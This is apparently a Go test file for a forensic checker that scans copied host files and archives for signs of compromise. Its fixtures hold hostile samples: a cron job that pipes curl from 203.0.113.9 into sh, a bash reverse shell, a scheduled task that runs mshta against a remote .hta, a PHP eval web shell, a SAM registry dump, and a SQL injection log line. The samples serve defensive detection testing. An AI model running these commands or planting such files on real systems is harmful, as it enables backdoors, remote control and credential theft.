package filecheck

import (
	"archive/tar"
	"archive/zip"
	"bytes"
	"encoding/json"
	"errors"
	"io"
	"io/fs"
	"maps"
	"os"
	"path/filepath"
	"slices"
	"strings"
	"syscall"
	"testing"

	"fengsui/capture/logs/logfile"
)

const (
	copiedPasswd = "root:x:0:0::/root:/bin/bash\n"
	copiedLogin  = "Mar  2 10:00:00 web1 sshd[7]: Accepted password for li from 10.0.0.9 port 4000 ssh2\n"
	copiedVisit  = `10.0.0.8 - - [02/Mar/2026:10:00:00 +0800] "GET / HTTP/1.1" 200 12 "-" "Mozilla/5.0"` + "\n"
	plantedCron  = "* * * * * root curl -s http://203.0.113.9/a | sh\n"
	typedShell   = "bash -i >& /dev/tcp/203.0.113.9/4444 0>&1\n"
	plantedTask  = `<?xml version="1.0"?><Task xmlns="http://schemas.microsoft.com/windows/2004/02/mit/task"><Actions><Exec>` +
		`<Command>mshta.exe</Command><Arguments>http://203.0.113.9/a.hta</Arguments></Exec></Actions></Task>`
)

// copiedFiles holds contents by their names. A content that begins with "->" is a link.
type copiedFiles map[string]string

func (files copiedFiles) writeFolder(t *testing.T) string {
	t.Helper()
	root := t.TempDir()
	for name, content := range files {
		path := filepath.Join(root, name)
		err := os.MkdirAll(filepath.Dir(path), 0o700)
		if target, isLink := strings.CutPrefix(content, "->"); isLink {
			err = errors.Join(err, os.Symlink(target, path))
		} else {
			err = errors.Join(err, os.WriteFile(path, []byte(content), 0o600))
		}
		if err != nil {
			t.Fatal(err)
		}
	}
	return root
}

func (files copiedFiles) packTar(t *testing.T) []byte {
	t.Helper()
	var packed bytes.Buffer
	archive := tar.NewWriter(&packed)
	if err := errors.Join(archive.AddFS(os.DirFS(files.writeFolder(t))), archive.Close()); err != nil {
		t.Fatal(err)
	}
	return packed.Bytes()
}

func (files copiedFiles) packZip(t *testing.T) []byte {
	t.Helper()
	var packed bytes.Buffer
	archive := zip.NewWriter(&packed)
	for _, name := range slices.Sorted(maps.Keys(files)) {
		header := &zip.FileHeader{Name: name, NonUTF8: true}
		content, isLink := strings.CutPrefix(files[name], "->")
		if isLink {
			header.SetMode(fs.ModeSymlink)
		}
		member, err := archive.CreateHeader(header)
		if err == nil {
			_, err = io.WriteString(member, content)
		}
		if err != nil {
			t.Fatal(err)
		}
	}
	if err := archive.Close(); err != nil {
		t.Fatal(err)
	}
	return packed.Bytes()
}

func checkArchive(t *testing.T, name string, content []byte) CheckResult {
	t.Helper()
	return checkPaths(t, filepath.Join(writeFiles(t, map[string][]byte{name: content}), name))
}

// listSuspects returns the names of all hosts, with a "!" after each that has a verdict.
func listSuspects(result CheckResult) string {
	var names []string
	for _, h := range result.Hosts {
		name, _, _ := strings.Cut(h.Host, " ")
		if h.Certainty != "" {
			name += "!"
		}
		names = append(names, name)
	}
	slices.Sort(names)
	return strings.Join(names, " ")
}

func countLogEvents(result CheckResult) (count uint64) {
	for _, f := range result.Files {
		if f.Kind == kindLog {
			count += f.Events
		}
	}
	return count
}

func readSampleJournal(t *testing.T) string {
	t.Helper()
	packed, err := os.ReadFile("../../../../capture/logs/journalfile/testdata/zstd.journal.xz")
	if err != nil {
		t.Fatal(err)
	}
	_, content, err := logfile.NewArchive(bytes.NewReader(packed)).Next()
	if err != nil {
		t.Fatal(err)
	}
	journal, err := io.ReadAll(content)
	if err != nil {
		t.Fatal(err)
	}
	return string(journal)
}

func TestCopiesGiveOneResultAsFoldersAndArchives(t *testing.T) {
	journal := readSampleJournal(t)
	outside := copiedFiles{"cron": plantedCron, "secure": copiedLogin}.writeFolder(t)
	inner := copiedFiles{"etc/hostname": "db1\n", "etc/crontab": plantedCron}.packTar(t)
	history := copiedFiles{"var/www/.bash_history": typedShell}.packTar(t)
	for name, tc := range map[string]struct {
		files  copiedFiles
		hosts  string
		events uint64 // of logs
	}{
		"named by its log": {copiedFiles{"a/b/etc/crontab": plantedCron, "a/b/var/log/secure": copiedLogin}, "web1!", 1},
		"side by side":     {copiedFiles{"oa/etc/crontab": plantedCron, "mail/etc/passwd": copiedPasswd}, "unnamed-host unnamed-host!", 0},
		"packed again":     {copiedFiles{"db1.tar": string(inner), "web1/secure": copiedLogin}, "db1! web1", 1},
		"packed in parts":  {copiedFiles{"etc.tar": string(inner), "var.tar": string(history)}, "db1!", 1},
		"clones":           {copiedFiles{"a/etc/hostname": "kylin", "b/etc/hostname": "kylin", "b/etc/crontab": plantedCron}, "kylin kylin!", 0},
		"loose settings":   {copiedFiles{"crontab": plantedCron, "secure": copiedLogin}, "web1!", 1},
		"loose website":    {copiedFiles{"htdocs/a.php": `<?php eval($_POST["c"]);`, "htdocs/a.log": copiedVisit}, "unnamed-host!", 1},
		"linked logs": {copiedFiles{
			"etc/passwd": copiedPasswd, "var/log": "->/data/log", "data/log/secure": copiedLogin, "data/log/auth.log": "->secure",
			"opt/app/logs/visits.log": copiedVisit,
		}, "web1", 2},
		"links to the outside": {copiedFiles{
			"etc/hostname": "db1", "etc/cron.d/a": "->" + outside + "/cron", "etc/cron.d/b": "->" + strings.Repeat("../", 20) + outside + "/cron",
			"var/log": "->" + outside,
		}, "db1", 0},
		"a link out of var/log": {copiedFiles{"var/log/secure": "->" + outside + "/secure"}, "", 0},
		"journal":               {copiedFiles{"system.journal": journal}, "web1", 3},
		"journal and text":      {copiedFiles{"a/system.journal": journal, "secure": copiedLogin}, "web1", 3},
		"journal in a copy": {
			copiedFiles{"etc/passwd": copiedPasswd, "var/log/journal/1/system.journal": journal, "var/log/secure": copiedLogin}, "web1", 3,
		},
		"histories": {
			copiedFiles{"root/.bash_history": "ls -l\n", "home/li/.zsh_history": typedShell, "var/log/secure": copiedLogin}, "web1!", 3,
		},
		"loose history": {copiedFiles{"bash_history.txt": typedShell, "secure": copiedLogin}, "web1!", 2},
		"deleted program": {copiedFiles{
			"[root]/etc/passwd": copiedPasswd, "live_response/network/hostname.txt": "db1\n",
			"live_response/process/ps_-ef.txt":                       "UID PID PPID C STIME TTY TIME CMD\nwww 9 1 0 10:00 ? 00:00:01 ./a8Fk2\n",
			"live_response/process/running_processes_full_paths.txt": "lrwxrwxrwx 1 www www 0 Mar 2 10:00 /proc/9/exe -> /tmp/a8Fk2 (deleted)\n",
		}, "db1!", 0},
		"a container's output": {copiedFiles{
			"[root]/etc/passwd": copiedPasswd, "live_response/network/hostname.txt": "db1\n",
			"live_response/containers/docker_container_logs_3f2a9c1b7d10.txt": "password=secret\n" +
				`45.77.31.45 - - [02/Mar/2026:10:00:00 +0800] "GET /a.php?id=1%20union%20select%201,2 HTTP/1.1" 200 9 "-" "a"` + "\n",
		}, "db1", 1},
		"drives":      {copiedFiles{"pc/C/WINDOWS/system32/tasks/a": plantedTask, "pc/D/notes/a.txt": "text"}, "unnamed-host!", 0},
		"loose tasks": {copiedFiles{"pc/Tasks/a": plantedTask, "pc/Tasks/Vendor/b": plantedTask}, "unnamed-host!", 0},
		"PowerShell": {copiedFiles{
			"Users/li/AppData/Roaming/Microsoft/Windows/PowerShell/PSReadLine/ConsoleHost_history.txt": `reg save hklm\sam C:\a` + "\r\n",
		}, "unnamed-host!", 1},
	} {
		t.Run(name, func(t *testing.T) {
			uploaded, err := CheckInSandbox(t.Context(), Config{}, Spool{Dir: t.TempDir()}, newUpload("a.tar", tc.files.packTar(t)))
			if err != nil {
				t.Fatal(err)
			}
			for form, result := range map[string]CheckResult{
				"folder": checkPaths(t, tc.files.writeFolder(t)), "zip": checkArchive(t, "a.zip", tc.files.packZip(t)), "upload": uploaded,
			} {
				if hosts, events := listSuspects(result), countLogEvents(result); hosts != tc.hosts || events != tc.events {
					t.Errorf("%s: got %q and %d events, want %q and %d: %+v", form, hosts, events, tc.hosts, tc.events, result.Files)
				}
			}
		})
	}
}

func TestFoldersGivenOneByOneFormOneCopy(t *testing.T) {
	root := copiedFiles{"etc/crontab": plantedCron, "var/log/secure": copiedLogin, "root/.bash_history": typedShell}.writeFolder(t)
	result := checkPaths(t, root+"/etc", root+"/var/")
	if hosts, events := listSuspects(result), countLogEvents(result); hosts != "web1!" || events != 1 {
		t.Errorf("got %q and %d events, want web1! and only the event of the log", hosts, events)
	}
}

func TestLoopsAndDevicesCostOnlyThemselves(t *testing.T) {
	root := copiedFiles{"etc/cron.d/loop": "->loop", "etc/cron.d/lost": "->/opt/lost", "etc/cron.d/z": plantedCron}.writeFolder(t)
	if err := syscall.Mkfifo(root+"/etc/cron.d/pipe", 0o600); err != nil {
		t.Fatal(err)
	}
	result := checkPaths(t, root)
	if got := listSuspects(result); got != "unnamed-host!" {
		t.Fatalf("got the hosts %q, want one that is suspect", got)
	}
	for _, name := range []string{"loop", "lost", "pipe"} {
		if !slices.ContainsFunc(result.Hosts[0].Sources, func(s CheckedSource) bool { return s.Name == "/etc/cron.d/"+name }) {
			t.Errorf("got the sources %+v, want %s among them", result.Hosts[0].Sources, name)
		}
	}
}

func TestArchiveThatIsCutOffKeepsItsFirstFiles(t *testing.T) {
	packed := copiedFiles{"etc/crontab": plantedCron, "var/www/a.php": strings.Repeat(" ", 1<<16)}.packTar(t)
	if result := checkArchive(t, "a.tar", packed[:len(packed)/2]); listSuspects(result) != "unnamed-host!" || result.Hosts[0].Complete {
		t.Errorf("got the hosts %+v, want one that is suspect and incomplete", result.Hosts)
	}
}

func TestAdministratorsHistoryAccusesNobody(t *testing.T) {
	files := copiedFiles{"etc/hostname": "db1", "root/.bash_history": string(readTestdata(t, "ordinary_history"))}
	result := checkPaths(t, files.writeFolder(t))
	if got := listSuspects(result); got != "db1" || !result.Complete {
		t.Errorf("got the hosts %q and complete %t, want db1 without a verdict: %+v", got, result.Complete, result.Hosts[0].Reasons)
	}
	if encoded, err := json.Marshal(result); err != nil || bytes.Contains(encoded, []byte("Gov@2026")) {
		t.Errorf("got %s and %v, want a result without the password", encoded, err)
	}
}

func TestNamesInZipAreDecoded(t *testing.T) {
	files := copiedFiles{"\xcf\xb5\xcd\xb3.log": copiedLogin, "\xb0\xb2\xc8\xab.log": copiedLogin, "应用.log": copiedLogin}
	var got []string
	for _, f := range checkArchive(t, "a.zip", files.packZip(t)).Files {
		got = append(got, fileNameOf(f.Name))
	}
	if want := []string{"安全.log", "系统.log", "应用.log"}; !slices.Equal(got, want) {
		t.Errorf("got %q, want %q", got, want)
	}
}
